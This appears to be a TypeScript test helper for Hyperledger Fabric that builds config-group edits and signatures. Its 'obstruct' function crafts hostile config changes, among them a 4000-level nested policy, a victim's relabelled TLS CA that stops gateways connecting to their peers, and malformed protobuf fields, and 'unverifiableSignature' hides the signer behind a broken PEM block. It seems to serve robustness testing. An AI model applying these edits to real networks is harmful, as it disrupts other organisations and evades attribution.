/** Changes that an organisation's admin can make to its group, or that a channel's creator can make before the admission. */

import { createHash, X509Certificate } from "node:crypto";
import { common, msp } from "@hyperledger/fabric-protos";
import { AsnConvert } from "@peculiar/asn1-schema";
import { Certificate } from "@peculiar/asn1-x509";
import protobuf from "google-protobuf";
import { bytesOf } from "../../../../src/protocols/fabric/blocks/group.js";
import type { SigningIdentity } from "../../../../src/protocols/fabric/blocks/index.js";
import { create, encode } from "../../../../src/protocols/fabric/blocks/message.js";
import { readMsp, wrapMsp } from "../../../../src/protocols/fabric/blocks/msp.js";
import {
  signatureEnvelope,
  signaturePolicy,
} from "../../../../src/protocols/fabric/blocks/policy/policies.js";
import { withLowS } from "../../../../src/protocols/fabric/blocks/policy/signature.js";
import { signatureBy } from "./signed.js";

/** Changes an organisation's group in place. */
export type GroupEdit = (group: common.ConfigGroup) => unknown;

/** Encodes a length-delimited field. */
export function field(number: number, ...parts: readonly Uint8Array[]): Uint8Array {
  const content = Buffer.concat(parts);
  const header = new protobuf.BinaryWriter();
  header.writeUint32(number, content.length);
  const bytes = Buffer.concat([header.getResultBuffer(), content]);
  // Turns the varint's tag into that of a length.
  return bytes.fill((bytes[0] ?? 0) | 2, 0, 1);
}

export const setValue =
  (key: string, value: (present: Uint8Array) => Uint8Array): GroupEdit =>
  (group) =>
    group
      .getValuesMap()
      .set(key, create(common.ConfigValue, { value: value(bytesOf(group, key)), modPolicy: "Admins" }));

export const setPolicy =
  (name: string, policy: common.Policy): GroupEdit =>
  (group) =>
    group.getPoliciesMap().set(name, create(common.ConfigPolicy, { policy, modPolicy: "Admins" }));

export const inMsp = (change: (config: msp.FabricMSPConfig) => unknown): GroupEdit =>
  setValue("MSP", (present) => {
    const config = readMsp(present);
    change(config);
    return wrapMsp(config).serializeBinary();
  });

export const relabelled = (pem: string, label: string): string => pem.replaceAll("CERTIFICATE", label);

/** Returns a policy for an organisation's admin, inside this many gates. */
export function nestedPolicy(mspId: string, depth: number): common.Policy {
  let rule: Uint8Array = Buffer.of(8, 0);
  for (let level = 0; level < depth; level++) rule = field(2, Buffer.of(8, 1), field(2, rule));
  const principals = signatureEnvelope(`${mspId}.admin`);
  principals.clearRule();
  return create(common.Policy, {
    type: 1,
    value: Buffer.concat([field(2, rule), principals.serializeBinary()]),
  });
}

/** Returns a policy for the OU `admin` of a root CA. Fabric hashes the CA's certificate with a low S. */
export function unitPolicy(mspIdentifier: string, ca: string): common.Policy {
  const certificate = AsnConvert.parse(new X509Certificate(ca).raw, Certificate);
  const signature = withLowS(new Uint8Array(certificate.signatureValue));
  certificate.signatureValue = new Uint8Array(signature).buffer;
  const certifiersIdentifier = createHash("sha256")
    .update(Buffer.from(AsnConvert.serialize(certificate)))
    .digest();
  const principal = encode(msp.OrganizationUnit, {
    mspIdentifier,
    organizationalUnitIdentifier: "admin",
    certifiersIdentifier,
  });
  return principalPolicy(msp.MSPPrincipal.Classification.ORGANIZATION_UNIT, principal);
}

/** Returns a policy for one principal of any kind. */
export function principalPolicy(
  principalClassification: 0 | 1 | 2 | 3 | 4,
  principal: Uint8Array,
): common.Policy {
  const envelope = signatureEnvelope({ outOf: 1, of: ["any.admin"] });
  envelope.setIdentitiesList([create(msp.MSPPrincipal, { principalClassification, principal })]);
  return signaturePolicy(envelope);
}

/**
 * Adds what another stack cannot evaluate, decode or attribute. Fabric accepts all of it from the group's admin alone.
 * @param victim its TLS CA is added with another PEM label, after which no gateway connects to the group's peers
 */
export const obstruct =
  (mspId: string, victim: { caCertificate: string; tlsCaCertificate?: string }): GroupEdit =>
  (group) => {
    const [ownCa = ""] = readMsp(bytesOf(group, "MSP"))
      .getRootCertsList_asU8()
      .map((one) => Buffer.from(one).toString());
    setPolicy("Admins", unitPolicy(mspId, ownCa))(group);
    setPolicy("constructor", nestedPolicy(mspId, 4000))(group);
    inMsp((config) => {
      config.addRootCerts(Buffer.from(victim.caCertificate));
      if (victim.tlsCaCertificate)
        config.addTlsRootCerts(Buffer.from(relabelled(victim.tlsCaCertificate, "CA")));
    })(group);
    // Field 2 with the wrong wire type.
    setValue("MSP", (present) => Buffer.concat([present, Buffer.of(16, 1)]))(group);
  };

/** Signs with a certificate that follows a malformed PEM block, so that only Fabric finds it. */
export function unverifiableSignature(update: Uint8Array, signer: SigningIdentity): common.ConfigSignature {
  const idBytes = Buffer.from(`-----BEGIN X-----\n*\n-----END X-----\n${signer.certificate}`);
  const creator = encode(msp.SerializedIdentity, { mspid: signer.mspId, idBytes });
  const signatureHeader = encode(common.SignatureHeader, { creator });
  const signature = signatureBy(Buffer.concat([signatureHeader, update]), signer);
  return create(common.ConfigSignature, { signatureHeader, signature });
}
